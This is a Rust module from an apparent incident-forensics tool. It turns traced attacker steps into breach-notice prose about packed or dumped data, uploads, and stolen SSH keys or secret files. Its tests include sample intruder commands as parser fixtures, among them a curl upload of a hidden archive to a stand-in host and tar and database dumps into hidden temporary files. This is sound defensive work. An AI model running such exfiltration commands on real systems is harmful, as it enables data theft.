//! What the intruder took: the data with its files, and the secrets.

use std::collections::BTreeSet;

use catalogue::table::timeline::EventKind;
use catalogue::trace::{Certainty, Exposure, Step, Traced, derived};

use crate::record::FileRecord;
use crate::summary::probably;
use crate::text::{Names, Text, count, list, list_of, name, say, say_if_any, words};
use crate::{Attack, Stage, accounts};

/// A word with such an ending is a database or an archive, whichever program it is given to.
#[rustfmt::skip]
const DATA_ENDINGS: [&str; 16] = [
    ".7z", ".bz2", ".csv", ".db", ".dump", ".gz", ".ibd", ".rdb", ".sql", ".sqlite", ".sqlite3", ".tar", ".tgz", ".xz",
    ".zip", ".zst",
];
/// The options of curl and wget that name the file to upload.
const UPLOAD_OPTIONS: [&str; 3] = ["-T", "--upload-file", "--post-file"];

impl Attack {
    /// Notes the sizes of those files among the evidence that the story names as taken.
    pub(crate) fn add_sizes(&mut self, evidence: &[FileRecord]) {
        let steps = self.story.iter().flat_map(|story| &story.steps);
        let taken = BTreeSet::from_iter(
            steps.flat_map(|step| files_of(step).into_iter().map(|path| (step.host.as_str(), path))),
        );
        for file in evidence {
            if taken.contains(&(file.source.as_str(), file.name.as_str())) {
                let place = (file.source.clone(), file.name.clone());
                self.sizes_bytes.entry(place).or_insert(file.size_bytes);
            }
        }
    }

    pub(crate) fn loot(&self, story: &Traced) -> Text {
        let mut text = self.data()
            + say_if_any("The data was probably sent to {}. ", &self.destinations_of_data())
            + secrets(story)
            + accounts::loot(story);
        if text.is_empty() {
            text = words("No record shows that they took anything. ");
        }
        let readable = (story.credentials.iter())
            .filter(|secret| secret.place.starts_with('/') && secret.exposure == Exposure::Readable);
        if let readable @ 1.. = readable.count() {
            text += say(
                "They could have read {}.",
                [count(readable, "other file of secrets", "other files of secrets")],
            );
        }
        text.trimmed()
    }

    /// A sentence for the hosts on which data was packed, and one for those from which it was uploaded.
    fn data(&self) -> Text {
        let mut text = Text::default();
        for (stage, with_files, without_files) in [
            (
                Stage::Collection,
                "They {}packed or copied data: {}. ",
                "They {}packed files or dumped a database on {}. ",
            ),
            (
                Stage::Upload,
                "They {}ran an upload of {}. ",
                "They {}ran an upload on {}. ",
            ),
        ] {
            let steps = self.steps().into_iter().map(|(_, step)| step);
            let steps =
                Vec::from_iter(steps.filter(|step| step.connection.is_none() && stage.is_shown_by(step)));
            // What a record shows is not repeated as a guess.
            let (mut told_files, mut told_hosts) = (BTreeSet::new(), Names::new());
            for certainty in [Certainty::Recorded, Certainty::Inferred] {
                let own = steps.iter().filter(|step| step.certainty == certainty);
                let doubt = || probably(certainty == Certainty::Inferred);
                let files = own
                    .clone()
                    .flat_map(|step| files_of(step).into_iter().map(|path| (&step.host, path)));
                let files = Vec::from_iter(files.filter(|file| told_files.insert(*file)));
                if !files.is_empty() {
                    let named = files.iter().map(|(host, path)| self.file(host, path));
                    text += say(with_files, [doubt(), list_of(files.len(), named)]);
                }
                told_hosts.extend(files.iter().map(|(host, _)| (*host).clone()));
                let hosts = own.map(|step| &step.host);
                let hosts = Vec::from_iter(hosts.filter(|host| told_hosts.insert((*host).clone())));
                if !hosts.is_empty() {
                    text += say(without_files, [doubt(), list(hosts)]);
                }
            }
        }
        text
    }

    fn file(&self, host: &str, path: &str) -> Text {
        let size = self.sizes_bytes.get(&(host.to_owned(), path.to_owned()));
        let size = size.map_or(String::new(), |size_bytes| format!(" ({})", bytes(*size_bytes)));
        say("{}{} on {}", [name(path), words(size), name(host)])
    }
}

/// The files and folders that a step packed, dumped, copied or uploaded. A reader from whom arguments are hidden has
/// commands without them, and so gets only the files whose reading was recorded.
fn files_of(step: &Step) -> Vec<&str> {
    if step.connection.is_some() || !(step.collects_data() || Stage::Upload.is_shown_by(step)) {
        return Vec::new();
    }
    if step.row_kind() == Some(EventKind::FileRead) {
        // Steps quote what a log says between backticks.
        return Vec::from_iter(step.text.split('`').nth(1).filter(|path| is_plain_path(path)));
    }
    let line = derived::command_of(step).unwrap_or_default();
    line.split([';', '|', '&']).flat_map(files_of_command).collect()
}

/// Any argument can be a secret. So a word counts only if it is an absolute path, and is plainly used as data.
fn files_of_command(command: &str) -> Vec<&str> {
    let words = command.split(|letter: char| letter.is_whitespace() || "'\"<>=@".contains(letter));
    let words = Vec::from_iter(words.filter(|word| !word.is_empty()));
    let tar = words
        .iter()
        .position(|word| word.rsplit('/').next() == Some("tar"));
    let is_data = |at: usize| {
        let option = at.checked_sub(1).map_or("", |before| words[before]);
        DATA_ENDINGS.iter().any(|ending| words[at].ends_with(ending))
            || UPLOAD_OPTIONS.contains(&option)
            || tar.is_some_and(|tar| {
                tar < at && !option.starts_with("--") && !["-C", "-I", "-X"].contains(&option)
            })
    };
    let files = (0..words.len()).filter(|at| is_plain_path(words[*at]) && is_data(*at));
    files.map(|at| words[at]).collect()
}

fn is_plain_path(word: &str) -> bool {
    let is_device = word.starts_with("/dev/") && !word.starts_with("/dev/shm/");
    word.starts_with('/')
        && !is_device
        && word
            .chars()
            .all(|letter| letter.is_alphanumeric() || "/._-+*".contains(letter))
}

/// `48,211 bytes`. A notice of a breach needs the exact number.
fn bytes(size_bytes: u64) -> String {
    let mut digits = size_bytes.to_string();
    for at in (1..digits.len()).rev().skip(2).step_by(3) {
        digits.insert(at, ',');
    }
    digits + if size_bytes == 1 { " byte" } else { " bytes" }
}

fn secrets(story: &Traced) -> Text {
    let mut text = Text::default();
    for (certainty, template) in [
        (Certainty::Recorded, "They got {}. "),
        (Certainty::Inferred, "They probably read {}. "),
    ] {
        let taken = story.credentials.iter().filter(|secret| {
            secret.place.starts_with('/')
                && secret.exposure != Exposure::Readable
                && secret.certainty == certainty
        });
        let named = taken.clone().map(|secret| {
            let template = match secret.fingerprint {
                Some(_) => "the SSH key {} on {}",
                None => "the secrets in {} on {}",
            };
            say(template, [name(&secret.place), name(&secret.host)])
        });
        if let total @ 1.. = taken.count() {
            text += say(template, [list_of(total, named)]);
        }
    }
    text
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn files_of_command_are_data_and_never_other_arguments() {
        for (command, expected) in [
            ("/usr/bin/sqlite3 /srv/shop.db .dump", &["/srv/shop.db"][..]),
            ("gzip </srv/shop.db >/tmp/d.gz", &["/srv/shop.db", "/tmp/d.gz"]),
            (
                "sudo /bin/tar czf /tmp/.c /srv/shop 2>/dev/null",
                &["/tmp/.c", "/srv/shop"],
            ),
            ("tar -C /srv --exclude /srv/log -cf - shop", &[]),
            (
                "curl -u ann:/x -T /dev/shm/.c http://192.0.2.1/up.gz",
                &["/dev/shm/.c"],
            ),
            ("zip -P /Tr0ub4dor /tmp/a.zip notes", &["/tmp/a.zip"]),
            ("mysqldump --password=/secret shop", &[]),
        ] {
            assert_eq!(files_of_command(command), expected, "{command}");
        }
    }

    #[test]
    fn bytes_are_grouped_by_thousands() {
        assert_eq!(
            [1, 999, 1_000, 48_211_007].map(bytes),
            ["1 byte", "999 bytes", "1,000 bytes", "48,211,007 bytes"]
        );
    }
}
